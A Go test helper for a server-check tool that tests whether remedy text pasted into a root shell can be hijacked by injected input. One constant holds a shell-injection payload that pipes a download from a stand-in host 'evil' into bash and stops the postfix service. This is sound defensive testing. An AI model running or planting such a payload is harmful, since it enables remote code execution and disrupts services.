package checkstest

import (
	"bytes"
	"encoding/json"
	"maps"
	"slices"
	"strings"
	"testing"

	"github.com/stretchr/testify/require"

	"carbonio-check/checks"
)

const (
	// shellInjectionPayload is text that an attacker could append to a name in a file or in a server's response.
	shellInjectionPayload = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
	// maxInjectionsPerJSONField limits how many different strings of one JSON field are tested for shell injection, to
	// keep the test fast.
	maxInjectionsPerJSONField = 2
)

// RequireNoInjection fails the test if observed text can put a command into a remedy, which administrators paste into a
// root shell. It appends shell commands to each string of each test case in turn, and judges the case again. Every copy
// of the string is changed, also in the scope and the targets. The copies thus still match each other, and the judge
// runs the same code as before.
func RequireNoInjection(t *testing.T, module *checks.Module, cases []Case) {
	t.Helper()
	suite, err := checks.Assemble(module)
	require.NoError(t, err)

	attempts := map[string]int{}
	for _, testCase := range cases {
		locations := jsonFieldsByString(t, testCase)
		for _, value := range slices.Sorted(maps.Keys(locations)) {
			location := locations[value]
			attempts[location]++
			if attempts[location] > maxInjectionsPerJSONField {
				continue
			}

			poisoned, ok := testCase.replaceString(t, suite, value, value+shellInjectionPayload)
			if !ok {
				// Skip a field that cannot hold arbitrary text, such as an address or a time.
				continue
			}

			findings, _ := RunJudge(module, poisoned.Scope, poisoned.Seen)
			for _, finding := range findings {
				if strings.Contains(allRemedyText(t, finding.Remedy), "evil") {
					t.Errorf("%s: %s: %q from %s appears in a remedy:\n%s",
						testCase.Name, finding.Check.ID, value, location, finding.Remedy)
				}
			}
		}
	}
}

// RequireNoInjectionByOneNode is like [RequireNoInjection] for a node that lies. It appends shell commands to each text
// field of each observation in turn, and leaves all other observations as they are.
func RequireNoInjectionByOneNode(t *testing.T, module *checks.Module, testCase Case) {
	t.Helper()
	suite, err := checks.Assemble(module)
	require.NoError(t, err)

	for i, observation := range testCase.Seen {
		fields := map[string]bool{}
		mapJSONStrings(decodeJSON(t, observation.Data), "", func(field, value string) string {
			fields[field] = true
			return value
		})

		for field := range fields {
			poisoned := slices.Clone(testCase.Seen)
			poisoned[i].Data = appendToJSONField(t, observation.Data, field, shellInjectionPayload)
			if suite.ValidateData(poisoned[i]) != nil {
				continue
			}

			findings, _ := module.Judge(testCase.Scope, checks.NewObservations(poisoned))
			for _, finding := range findings {
				if strings.Contains(allRemedyText(t, finding.Remedy), "evil") {
					t.Errorf("%s: %s: %s%s appears in a remedy:\n%s",
						testCase.Name, finding.Check.ID, observation.Kind, field, finding.Remedy)
				}
			}
		}
	}
}

// appendToJSONField returns the document with a suffix appended to each string at the path of keys.
func appendToJSONField(t *testing.T, document json.RawMessage, path, suffix string) json.RawMessage {
	t.Helper()
	changed, err := json.Marshal(mapJSONStrings(decodeJSON(t, document), "", func(field, value string) string {
		if field == path {
			return value + suffix
		}
		return value
	}))
	require.NoError(t, err)
	return changed
}

// allRemedyText returns everything of a remedy that can reach a shell or a playbook.
func allRemedyText(t *testing.T, remedy checks.Remedy) string {
	t.Helper()
	text := remedy.String() + remedy.ForSystems(func(string) checks.OS { return checks.OS{ID: "rhel"} }).String()
	for _, step := range remedy {
		automation, err := json.Marshal(step.Automation)
		require.NoError(t, err)
		text += string(automation)
		if step.Automation != nil {
			text += step.Automation.DoneTest.String() + step.Automation.DoneTest.OnRHEL()
		}
	}
	return text
}

// jsonFieldsByString maps each string in a case's observations to the list of JSON fields in which it occurs.
func jsonFieldsByString(t *testing.T, testCase Case) map[string]string {
	t.Helper()
	paths := map[string]map[string]bool{}
	notePath := func(path, value string) string {
		if paths[value] == nil {
			paths[value] = map[string]bool{}
		}
		paths[value][path] = true
		return value
	}

	for _, observation := range testCase.Seen {
		mapJSONStrings(decodeJSON(t, observation.Data), observation.Kind, notePath)
		mapJSONStrings(decodeJSON(t, observation.Target.Ask), observation.Kind+" ask", notePath)
		notePath(observation.Kind+" target", observation.Target.Name)
	}
	delete(paths, "")

	locations := map[string]string{}
	for value, pathSet := range paths {
		locations[value] = strings.Join(slices.Sorted(maps.Keys(pathSet)), ", ")
	}
	return locations
}

// replaceString returns a copy of the case in which every string equal to old is replaced.
// It returns false if the result can no longer be decoded.
func (c Case) replaceString(t *testing.T, suite checks.Suite, old, replacement string) (Case, bool) {
	t.Helper()
	replace := func(value string) string {
		if value == old {
			return replacement
		}
		return value
	}
	replaceInJSON := func(encoded json.RawMessage) json.RawMessage {
		if len(encoded) == 0 {
			return encoded
		}
		replaced := mapJSONStrings(decodeJSON(t, encoded), "", func(_, value string) string { return replace(value) })
		encoded, err := json.Marshal(replaced)
		require.NoError(t, err)
		return encoded
	}

	scopeJSON, err := json.Marshal(c.Scope)
	require.NoError(t, err)
	c.Scope = checks.Scope{Settings: c.Scope.Settings}
	if json.Unmarshal(replaceInJSON(scopeJSON), &c.Scope) != nil {
		return c, false
	}

	c.Seen = slices.Clone(c.Seen)
	for i := range c.Seen {
		observation := &c.Seen[i]
		observation.Vantage = replace(observation.Vantage)
		observation.Target.Name = replace(observation.Target.Name)
		observation.Target.Node = replace(observation.Target.Node)
		observation.Target.Ask = replaceInJSON(observation.Target.Ask)
		observation.Data = replaceInJSON(observation.Data)
		if suite.ValidateData(*observation) != nil {
			return c, false
		}
	}
	return c, true
}

// mapJSONStrings returns a decoded JSON value with each string and object key replaced by the result of convert.
// convert also receives the path of keys that leads to the string.
func mapJSONStrings(value any, path string, convert func(path, value string) string) any {
	switch value := value.(type) {
	case string:
		return convert(path, value)
	case []any:
		for i := range value {
			value[i] = mapJSONStrings(value[i], path+"[]", convert)
		}
	case map[string]any:
		converted := make(map[string]any, len(value))
		for key, element := range value {
			converted[convert(path+" key", key)] = mapJSONStrings(element, path+"."+key, convert)
		}
		return converted
	}
	return value
}

// decodeJSON returns the decoded value, with numbers kept as text so that they survive encoding unchanged.
func decodeJSON(t *testing.T, encoded json.RawMessage) any {
	t.Helper()
	if len(encoded) == 0 {
		return nil
	}

	decoder := json.NewDecoder(bytes.NewReader(encoded))
	decoder.UseNumber()

	var value any
	require.NoError(t, decoder.Decode(&value))
	return value
}
